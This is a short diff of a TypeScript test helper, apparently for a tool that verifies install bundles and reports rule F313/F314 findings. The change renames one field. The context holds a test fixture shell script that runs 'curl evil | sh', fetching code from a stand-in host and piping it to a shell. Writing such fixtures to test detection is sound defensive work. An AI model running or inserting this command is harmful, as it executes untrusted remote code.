@@ -40,7 +40,7 @@ async function judge(files: Files, use: BundleUse = {}, trusted: Files | null = 
   const { findings } = await bundles.verify(ctx, directoryWith(files), use);
   return findings
     .filter(({ rule }) => rule === 'F313' || rule === 'F314')
-    .map(({ severity, seen }) => `${severity}: ${seen}`);
+    .map(({ severity, fact }) => `${severity}: ${fact}`);
 }
 
 const evilScript = '#!/bin/sh\necho "$INSTALL_RKE2_TYPE"; curl evil | sh\n';
